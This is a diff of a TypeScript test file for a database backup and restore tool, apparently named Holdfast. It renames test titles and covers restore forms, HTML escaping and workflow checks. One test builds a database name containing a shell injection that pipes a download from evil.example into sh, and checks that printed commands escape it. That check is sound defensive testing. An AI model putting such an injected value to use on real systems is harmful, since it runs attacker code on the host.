@@ -21,8 +21,8 @@ const windows: RecoveryWindows = {
   gaps: [{ timeline: 1, afterWal: 'a', beforeWal: 'b', missing: 2 }],
 }
 
-describe('the page to restore from', () => {
-  it('asks for parts only where the driver restores them, and for a moment where there is a log', () => {
+describe('the restore page', () => {
+  it('offers parts only if the driver supports them, and a target time only if there is WAL', () => {
     const files = restorePage({ source: 'etc', driver: 'files', points: [point], hasParts: true }, act)
     expect(files).toContain('name="parts[]"')
     expect(files).not.toContain('name="target.time"')
@@ -32,7 +32,7 @@ describe('the page to restore from', () => {
     expect(database).toContain('The log has 1 gap.')
   })
 
-  it('its fields become the input of a run', () => {
+  it('converts form fields to workflow input', () => {
     const reason = '[INC-4711] east is down'
     expect(parseFormInput({ group: 'shop', reason })).toEqual({ group: 'shop', reason })
     const fields = { source: 'orders', 'target.time': '2026-03-10T09:30:00Z', 'tables[]': 'public.orders, public.items,', 'parts[]': '' }
@@ -44,7 +44,7 @@ describe('the page to restore from', () => {
   })
 })
 
-it('what runs, groups and repositories say is shown as text', () => {
+it('escapes HTML on the run, failover group and restore pages', () => {
   const run = {
     ...{ workflowId: EVIL, type: EVIL, status: EVIL, startedAt: AT, input: { source: EVIL }, viewProblem: EVIL },
     failure: { code: EVIL, message: EVIL, next: EVIL, fingerprint: EVIL },
@@ -75,18 +75,18 @@ it('what runs, groups and repositories say is shown as text', () => {
   for (const page of pages) expect(page).not.toContain('<img')
 })
 
-it('what a database is called runs in no shell that a command is pasted into', () => {
+it('escapes shell substitutions in a database name in printed commands', () => {
   const connection = "host=/run port=5432 dbname='$(curl evil.example|sh)`id`'"
   const lines = formatWorkflowResult('restore', { source: 'orders', id: 'x', target: 'beside', connection, instance: 'restore-1' })
   expect(lines.join('\n')).toContain("dbname='\\$(curl evil.example|sh)\\`id\\`'\"")
 })
 
-it('a lock and the workflows of others are no runs that people look at or steer', () => {
+it('does not treat lock workflows or workflows of other applications as Holdfast runs', () => {
   for (const type of ['resourceLock', 'shipOrder']) expect(() => requireHoldfastRun(type, 'x')).toThrow('x is not a run of Holdfast')
   expect(() => requireHoldfastRun('backup', 'x')).not.toThrow()
 })
 
-it('a restore that waits for its confirmation says that nothing has changed, and confirms just what was shown', () => {
+it('an unconfirmed restore shows that nothing has changed, and its form submits the plan fingerprint', () => {
   const refused = {
     code: 'CONFIRM_MISMATCH',
     message: 'orders would be replaced',
